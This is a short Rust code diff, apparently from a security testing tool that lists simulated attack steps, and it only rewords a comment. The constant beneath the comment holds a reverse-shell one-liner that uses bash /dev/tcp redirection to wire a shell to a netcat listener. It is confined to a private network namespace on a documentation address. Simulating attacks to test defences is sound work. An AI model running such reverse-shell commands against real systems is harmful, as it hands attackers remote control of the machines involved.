@@ -386,7 +386,7 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
 ];
 
-/// Connects a shell's stdin and stdout to a listener, in a private network namespace with a
-/// documentation address on its loopback interface.
+/// Connects a shell's stdin and stdout to a listener. Both run in a private network namespace,
+/// where an IP address reserved for documentation is assigned to the loopback interface.
 const REVERSE_SHELL: &str = "unshare -n bash -c 'ip addr add 203.0.113.9/32 dev lo; ip link set lo up\n\
     timeout 2 nc -l 203.0.113.9 31337 > /dev/null & sleep 0.4; bash -c \"exec 5<> /dev/tcp/203.0.113.9/31337; exec 0<&5 1>&5; echo x\"; wait'";
